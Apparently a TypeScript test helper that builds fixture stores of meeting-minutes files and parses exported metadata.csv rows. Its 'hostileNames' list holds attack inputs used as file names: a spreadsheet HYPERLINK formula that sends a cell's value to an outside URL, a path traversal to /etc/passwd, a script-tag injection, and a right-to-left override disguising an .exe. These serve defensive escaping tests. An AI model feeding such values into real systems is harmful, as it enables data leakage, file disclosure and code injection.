// Stores with originals and texts, and readers for the bags that are made from them.
import { hash } from 'node:crypto';
import fs from 'node:fs';
import path from 'node:path';
import { parse } from 'csv-parse/sync';
import { textOfCell } from '#exports/csv/csv.ts';
import { openFolderStore } from '#pipeline/store/objects/folder.ts';
import { keys } from '#pipeline/store/objects/keys.ts';
import type { Store } from '#pipeline/store/objects/store.ts';
import type { MinutesRecord } from '#schemas/record.ts';
import { type Exported, emptyFolder } from '../exporting.ts';
import { inventedRecord, storeOf, version } from '../invented.ts';

export async function frozenStore(release: string): Promise<Store> {
  const folder = emptyFolder();
  fs.cpSync(path.join(import.meta.dirname, '../../../fixtures/stores', release, 'store'), folder, { recursive: true });
  return openFolderStore(folder, { create: false });
}

export interface Invented extends Partial<MinutesRecord> {
  readonly name: string;
  readonly text?: string;
}

/** The original of the nth file is the text `file n`. */
export async function storeWith(files: readonly Invented[]): Promise<Store> {
  const records = files.map(({ name, text = '', ...more }, index) => {
    const record = inventedRecord(`file ${index}`, more);
    const extraction = { ...record.extraction, ...more.extraction, textSha256: hash('sha256', text) };
    return { ...record, extraction, file: { ...record.file, name } };
  });
  const store = await storeOf(records);
  for (const [index, { id }] of records.entries()) {
    await store.putIfAbsent(keys.original(id), Buffer.from(`file ${index}`));
    await store.putIfAbsent(keys.text(id, version), Buffer.from(files[index]?.text ?? ''));
  }
  return store;
}

export const hostileNames = [
  '=HYPERLINK("http://example.org/?"&A1,"click").pdf',
  '../../etc/passwd',
  '<script>alert("x")</script>.pdf',
  '100% sure %0A.pdf',
  'two\nlines\u2028.pdf',
  'CON.pdf',
  'Byråd – Møde.PDF',
  'Byra\u030Ad – møde.pdf',
  'Протокол.pdf',
  ' .pdf',
  `${'long '.repeat(100)}.pdf`,
  '\u202Egnp.exe \u001B[31mred',
];

/** The rows of metadata.csv, with the non-empty values of each column. */
export function rowsOf(bag: Exported): Record<string, string[]>[] {
  const [header = [], ...rows]: string[][] = parse(bag.text('data/metadata/metadata.csv'));
  return rows.map((row) =>
    Object.fromEntries(
      header.map((name) => [name, row.filter((cell, index) => header[index] === name && cell !== '').map(textOfCell)]),
    ),
  );
}
